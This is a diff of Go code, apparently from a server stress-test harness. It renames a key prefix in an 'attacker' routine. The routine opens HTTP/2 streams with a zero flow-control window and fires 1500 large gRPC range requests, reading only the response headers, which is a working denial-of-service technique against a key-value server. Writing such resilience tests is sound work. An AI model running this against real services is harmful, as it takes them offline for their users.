@@ -220,7 +220,7 @@ var requestHeaders = encodeHeaders(
 	hpack.HeaderField{Name: "te", Value: "trailers", Sensitive: true},
 )
 
-// leaveUnread asks for 1.6 GB of the keys of the command storm, and accepts only the headers of the responses.
+// leaveUnread asks for 1.6 GB of the keys of the command lists, and accepts only the headers of the responses.
 func (a *attacker) leaveUnread(ctx context.Context, worker int) error {
 	const requests = 1500
 	return a.connect(ctx, worker, a.targets[0], "h2", func(conn net.Conn) error {
@@ -228,7 +228,7 @@ func (a *attacker) leaveUnread(ctx context.Context, worker int) error {
 		framer := http2.NewFramer(conn, conn)
 		framer.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: 0})
 		for n := range uint32(requests) {
-			message, _ := proto.Marshal(&pb.RangeRequest{Key: []byte("storm/"), RangeEnd: []byte("storm0"), Limit: []int64{40, 400}[n%2]})
+			message, _ := proto.Marshal(&pb.RangeRequest{Key: []byte("list/"), RangeEnd: []byte("list0"), Limit: []int64{40, 400}[n%2]})
 			framer.WriteHeaders(http2.HeadersFrameParam{StreamID: 2*n + 1, BlockFragment: requestHeaders, EndHeaders: true})
 			framer.WriteData(2*n+1, true, append(binary.BigEndian.AppendUint32([]byte{0}, uint32(len(message))), message...))
 		}
